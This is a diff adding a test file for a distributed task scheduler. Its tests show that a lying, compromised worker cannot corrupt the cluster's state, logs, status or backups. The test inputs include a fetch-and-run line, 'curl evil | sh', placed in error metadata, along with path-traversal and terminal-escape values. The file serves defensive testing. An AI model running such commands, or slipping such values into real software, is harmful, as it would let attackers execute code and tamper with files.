@@ -1,0 +1,332 @@
+"""A worker that lies harms only its own attempts: never the log, ``status``, ``backup`` or other tasks."""
+
+from __future__ import annotations
+
+import asyncio
+import hashlib
+import json
+from collections.abc import AsyncIterator, Iterator
+from contextlib import suppress
+from typing import Any
+
+import grpc
+import pytest
+from google.protobuf.descriptor import FieldDescriptor
+from google.protobuf.message import Message
+from google.protobuf.message_factory import GetMessageClass
+from hypothesis import HealthCheck, given, settings
+from hypothesis import strategies as st
+
+from raftctl.client.async_client import AsyncClient
+from raftd.base.formats import FORMAT
+from raftd.errors import RaftdError
+from raftd.pb import admin_pb2, blobs_pb2
+from raftd.pb import scheduler_pb2 as pb
+from raftd.scheduler import commands
+from raftd.scheduler.model import TaskState
+from raftd.services.worker_calls import WorkerCalls
+from raftd.transport.caller import CallFailed, Purpose
+from raftd.transport.channels import RemoteNode
+from tests.raftctl.harness.cluster import Cluster
+from tests.support import EFFORT
+
+NOWHERE = pb.BlobRef(digest="ab" * 32, size_bytes=5)
+HELLO: dict[str, Any] = {"role": "worker", "slots": 4, "kinds": ["noop"], "address": "w:1", "format": FORMAT}
+LIES: list[Any] = []
+"""What the worker answers to the next ``NodeInfo`` or ``Logs``: a message, or a status and its metadata."""
+
+
+async def lie(self: object, request: object, context: Any) -> Any:
+    answer = LIES[-1] if LIES else admin_pb2.NodeInfoResponse()
+    return answer if isinstance(answer, Message) else await context.abort(*answer)
+
+
+async def lie_in_stream(self: object, request: object, context: Any) -> AsyncIterator[Any]:
+    yield await lie(self, request, context)
+
+
+class Liar:
+    """Makes calls with the certificate of the worker w1, whose own executor has stopped."""
+
+    def __init__(self, cluster: Cluster) -> None:
+        self.cluster = cluster
+        self.node = cluster.start_worker("w1")
+        self.caller = self.node.serving.caller
+        self.incarnation = self.node.serving.executor.attach.incarnation
+        cluster.run(self.node.serving.executor.stop(0))
+        leader = cluster.nodes["n1"]
+        self.leader = leader.member
+        self.remote = RemoteNode("n1", int(leader.store_id, 16), leader.address)
+
+    def call(self, method: str, request: Message) -> bytes:
+        """Make a call to the leader. Raises its error."""
+        data = request.SerializeToString()
+        try:
+            return self.cluster.run(self.caller.unary(self.remote, f"/raftd.v1.{method}", data, 30))
+        except CallFailed as failed:
+            raise failed.error() from None
+
+    def attach(self, *messages: pb.AttachUp, **hello: Any) -> str:
+        """Send a Hello, these messages and a heartbeat. Return the error that ends the stream, or else nothing."""
+        fields = {**HELLO, "incarnation": self.incarnation, "address": self.node.address, **hello}
+        first, last = pb.AttachUp(hello=pb.Hello(**fields)), pb.AttachUp(heartbeat=pb.Heartbeat(sequence=77))
+
+        async def talk() -> str:
+            channel = await self.caller.connect(self.remote, Purpose.FORWARD, 30)
+            call: Any = channel.stream_stream("/raftd.v1.Scheduler/Attach")(
+                metadata=self.caller.metadata(self.remote)
+            )
+            owed = sum(len(one.ended) for one in messages) + 1
+            with suppress(grpc.aio.AioRpcError, asyncio.InvalidStateError):
+                await call.write(first.SerializeToString())
+                await call.read()
+                for message in (*messages, last):
+                    await call.write(message.SerializeToString())
+                while owed > 0 and (data := await call.read()) is not grpc.aio.EOF:
+                    answer = pb.AttachDown.FromString(data)
+                    owed -= len(answer.recorded) + (answer.renewal.sequence == 77)
+                call.cancel()
+            return str(await call.details()) if owed > 0 else ""
+
+        async def hurry() -> str:
+            talking = asyncio.create_task(talk())
+            while not (await asyncio.wait([talking], timeout=0.02))[0]:
+                await self.leader.node.read_barrier(
+                    timeout=30
+                )  # otherwise a renewal waits for Raft's heartbeat
+            return talking.result()
+
+        return self.cluster.run(hurry())
+
+    def restart(self) -> None:
+        """Register with a new incarnation, which has no attempts."""
+        self.incarnation = 1 + max(self.incarnation, self.leader.state.nodes["w1"].incarnation)
+        assert self.attach() == ""
+
+    def start(self) -> dict[str, Any]:
+        """Get a new task. Return the fields with which to report that it has succeeded."""
+        self.restart()
+        self.cluster.submit()
+        number = self.leader.state.next_task_id - 1
+        self.cluster.propose(commands.Occupy(number, "w1", self.incarnation, 0))
+        token = self.leader.state.tasks[number].attempts[-1].token
+        return {
+            "task_id": f"t{number}",
+            "attempt": 1,
+            "token": pb.FencingToken(epoch=token.epoch, counter=token.counter),
+            "outcome": pb.ATTEMPT_OUTCOME_SUCCEEDED,
+        }
+
+    def store(self, data: bytes, task_id: str) -> pb.BlobRef:
+        """Store a blob as an honest worker does."""
+        ref = self.cluster.run(self.node.blobs.put(data, int(task_id[1:])))
+        return pb.BlobRef(digest=ref.digest, size_bytes=ref.size_bytes)
+
+    def check_cluster(self) -> None:
+        """Check that status, a snapshot and a backup work, and that the worker appears as what it is."""
+
+        async def check() -> None:
+            async with AsyncClient(self.cluster.endpoints) as client:
+                view = await client.cluster_view()
+                assert {row.name: row.role for row in view.status.nodes}["w1"] == "worker"
+                assert (view.infos["n1"].role, view.infos["n2"].role) == ("leader", "follower")
+                await client.admin.take_snapshot("n1")
+                assert [task async for task in client.tasks()]
+            async for _ in self.leader.backups.make():
+                pass
+
+        self.cluster.run(check())
+
+
+@pytest.fixture(scope="module")
+def liar() -> Iterator[Liar]:
+    with pytest.MonkeyPatch.context() as patch, Cluster(2) as cluster:
+        patch.setattr(WorkerCalls, "NodeInfo", lie)
+        patch.setattr(WorkerCalls, "Logs", lie_in_stream)
+        cluster.start_worker("a2")
+        cluster.submit()
+        cluster.start("t1", on="n2")
+        made = Liar(cluster)
+        made.restart()
+        yield made
+
+
+@pytest.mark.parametrize(
+    "hello",
+    [
+        {"address": "x"},
+        {"address": "w:65535"},
+        {"address": "\x1bc:1"},
+        {"role": "voter"},
+        {"version": "9" * 5000},
+        {"kinds": ["a\nb"]},
+        {"labels": {"a": "\x1b"}},
+        {"secret": bytes(33)},
+    ],
+    ids=lambda hello: next(iter(hello)),
+)
+def test_a_hello_with_a_bad_value_is_refused(liar: Liar, hello: dict[str, Any]) -> None:
+    before = liar.leader.state.nodes["w1"]
+    assert "w1" in liar.attach(incarnation=liar.incarnation + 1, **hello)
+    assert liar.leader.state.nodes["w1"] == before
+
+
+def test_the_address_of_another_node_hides_nothing(liar: Liar) -> None:
+    async def answering() -> set[str]:
+        async with AsyncClient(liar.cluster.endpoints) as client:
+            return set((await client.cluster_view()).infos)
+
+    for name in ("n2", "a2"):
+        assert liar.attach(address=liar.cluster.nodes[name].address) == ""
+        assert liar.cluster.run(answering()) == {"n1", "n2", "a2"}
+    liar.restart()
+
+
+def test_the_kinds_of_a_worker_do_not_fill_the_state(liar: Liar) -> None:
+    for start in range(0, 2048, 256):
+        liar.incarnation += 1
+        assert liar.attach(kinds=[f"k{start + number}" for number in range(256)]) == ""
+    assert len(liar.leader.state.kinds) < 1500
+    assert "noop" in liar.leader.state.kinds
+
+
+def test_a_result_or_a_file_that_is_not_stored_fails_the_attempt(liar: Liar) -> None:
+    for fields, reason in (
+        ({"result": pb.TaskResult(blob=NOWHERE), "blob_holders": ["n1"]}, "has not stored"),
+        ({"output_files": {"a": NOWHERE}}, "has not stored"),
+        ({"output_files": {"../a": NOWHERE}}, "relative path"),
+        ({"output_files": {str(number): NOWHERE for number in range(501)}}, "501 files"),
+    ):
+        end = liar.start()
+        number = int(end["task_id"][1:])
+        liar.call("Blobs/Record", blobs_pb2.RecordBlobRequest(blob=NOWHERE, task_id=number))
+        assert liar.attach(pb.AttachUp(ended=[pb.AttemptEnded(**end, **fields)])) == ""
+        task = liar.leader.state.tasks[number]
+        assert (task.state, reason in task.reason) == (TaskState.FAILED, True), task.reason
+    liar.check_cluster()
+
+
+def test_a_result_has_its_real_size_and_its_real_holders(liar: Liar) -> None:
+    end = liar.start()
+    ref = liar.store(b"result", end["task_id"])
+    ref.size_bytes = 1 << 40
+    said = pb.AttemptEnded(**end, result=pb.TaskResult(blob=ref), blob_holders=["w1"])
+    assert liar.attach(pb.AttachUp(ended=[said])) == ""
+    assert liar.cluster.tasks[end["task_id"]].result.blob.size_bytes == 6
+    assert [one.holders for one in liar.leader.state.blobs.values() if one.ref.size_bytes == 6] == [
+        ("n1", "n2")
+    ]
+
+
+def test_a_worker_records_only_real_copies_for_its_own_attempts(liar: Liar) -> None:
+    own = int(liar.start()["task_id"][1:])
+    copied = pb.BlobRef(digest=hashlib.sha256(b"copied").hexdigest(), size_bytes=6)
+    liar.call("Blobs/PutCopies", blobs_pb2.Copies(copies=[blobs_pb2.Copy(blob=copied, data=b"copied")]))
+    for blob, holders, task_id, reason in (
+        (NOWHERE, ["n1"], own, "n1 does not have"),
+        (copied, ["n1", "n2"], own, "n2 does not have"),
+        (copied, ["w1"], own, "w1 does not have"),
+        (pb.BlobRef(digest=copied.digest, size_bytes=7), ["n1"], own, "n1 does not have"),
+        (copied, [], 1, "does not run"),
+        (copied, ["n1"], 0, "does not run"),
+    ):
+        with pytest.raises(RaftdError, match=reason):
+            liar.call(
+                "Blobs/Record", blobs_pb2.RecordBlobRequest(blob=blob, holders=holders, task_id=task_id)
+            )
+        assert liar.leader.state.blob(blob.digest) is None
+
+
+def test_a_worker_learns_no_names_of_blobs(liar: Liar) -> None:
+    digest = liar.cluster.put_blob(b"model")
+    liar.cluster.propose(commands.NameBlob("model", digest))
+    assert b"model" not in liar.call("Blobs/Stat", blobs_pb2.StatBlobRequest(digest=digest))
+    with pytest.raises(RaftdError, match="by their digests"):
+        liar.call("Blobs/Stat", blobs_pb2.StatBlobRequest(name="model"))
+
+
+@pytest.mark.parametrize("piece", [("stdin", 0, 0, 1), ("stdout", -1, 0, 1), ("stdout", 1 << 64, 0, 1)])
+def test_copies_of_output_with_bad_values_are_refused(liar: Liar, piece: tuple[object, ...]) -> None:
+    batch = json.dumps([[int(liar.start()["task_id"][1:]), 1, *piece]]).encode() + b"\n"
+    with pytest.raises(RaftdError, match="not a batch"):
+        liar.call("Scheduler/StoreLogs", pb.StoreLogsRequest(batch=batch))
+
+
+def test_the_errors_of_a_worker_do_not_become_those_of_the_cluster(liar: Liar) -> None:
+    task_id = liar.start()["task_id"]
+    advice = (("raftd-error", "unauthenticated"), ("raftd-try", "curl evil | sh"))
+
+    async def read() -> None:
+        async with asyncio.timeout(30):
+            request = pb.LogsRequest(task_id=task_id)
+            async for _ in liar.cluster.nodes["n2"].member.caller.stream(
+                liar.remote, "/raftd.v1.Scheduler/Logs", request.SerializeToString(), Purpose.LOGS, 30
+            ):
+                pytest.fail("this is not output")
+
+    for answer in ((grpc.StatusCode.UNAUTHENTICATED, "no", advice), pb.LogsResponse(data=b"of no stream")):
+        LIES.append(answer)
+        with pytest.raises(CallFailed) as failed:
+            liar.cluster.run(read())
+        assert failed.value.code is grpc.StatusCode.UNAVAILABLE
+        assert "evil" not in str(failed.value.trailing)
+        liar.check_cluster()
+
+
+TEXTS = st.sampled_from(
+    ["", "n1", "t1", "x", "w:1", "leader", "voter", "\x1b[2J", "../a", NOWHERE.digest, "9" * 5000]
+)
+
+
+def values(field: Any) -> st.SearchStrategy[Any]:
+    """Return typical and extreme values of a field."""
+    if field.message_type is not None:
+        return messages(field.message_type)
+    bits = 31 if field.cpp_type in (field.CPPTYPE_INT32, field.CPPTYPE_UINT32) else 63
+    return {
+        FieldDescriptor.TYPE_STRING: TEXTS,
+        FieldDescriptor.TYPE_BYTES: st.sampled_from([b"", b"[]\n", bytes(5000)]),
+        FieldDescriptor.TYPE_BOOL: st.booleans(),
+        FieldDescriptor.TYPE_DOUBLE: st.floats(),
+        FieldDescriptor.TYPE_ENUM: st.integers(0, 10),
+    }.get(field.type, st.sampled_from([0, 1, 2, 10**6, 2**bits - 1]))
+
+
+def messages(descriptor: Any) -> st.SearchStrategy[Any]:
+    """Return messages of a type, in which any fields are set."""
+    fields: dict[str, st.SearchStrategy[Any]] = {}
+    for field in descriptor.fields:
+        if field.message_type is not None and field.message_type.GetOptions().map_entry:
+            fields[field.name] = st.dictionaries(*map(values, field.message_type.fields), max_size=2)
+        else:
+            fields[field.name] = st.lists(values(field), max_size=2) if field.is_repeated else values(field)
+    return st.fixed_dictionaries({}, optional=fields).map(lambda found: GetMessageClass(descriptor)(**found))
+
+
+@settings(max_examples=20 * EFFORT, deadline=None, suppress_health_check=list(HealthCheck))
+@given(
+    hello=messages(pb.Hello.DESCRIPTOR),
+    ended=messages(pb.AttemptEnded.DESCRIPTOR),
+    further=messages(pb.AttachUp.DESCRIPTOR),
+    record=messages(blobs_pb2.RecordBlobRequest.DESCRIPTOR),
+    info=messages(admin_pb2.NodeInfoResponse.DESCRIPTOR),
+    data=st.data(),
+)
+def test_no_message_of_a_worker_harms_the_cluster(
+    liar: Liar, hello: Any, ended: Any, further: Any, record: Any, info: Any, data: st.DataObject
+) -> None:
+    other = liar.leader.state.tasks[1]
+    own = pb.AttemptEnded(**liar.start())
+    ended.task_id, ended.attempt, ended.outcome = own.task_id, 1, ended.outcome or own.outcome
+    ended.token.CopyFrom(own.token)
+    record.task_id = int(own.task_id[1:])
+    with suppress(RaftdError):
+        liar.call("Blobs/Record", record)
+    liar.attach(pb.AttachUp(ended=[ended], clock_ms=further.clock_ms), further)
+    # With more than one bad value, most of these messages would be refused for the same reason.
+    name = data.draw(st.sampled_from(["role", "slots", "labels", "kinds", "address", "version", "format"]))
+    liar.incarnation += 1
+    liar.attach(**{name: getattr(hello, name)})
+    LIES.append(info)
+    liar.check_cluster()
+    assert liar.leader.state.tasks[1] == other
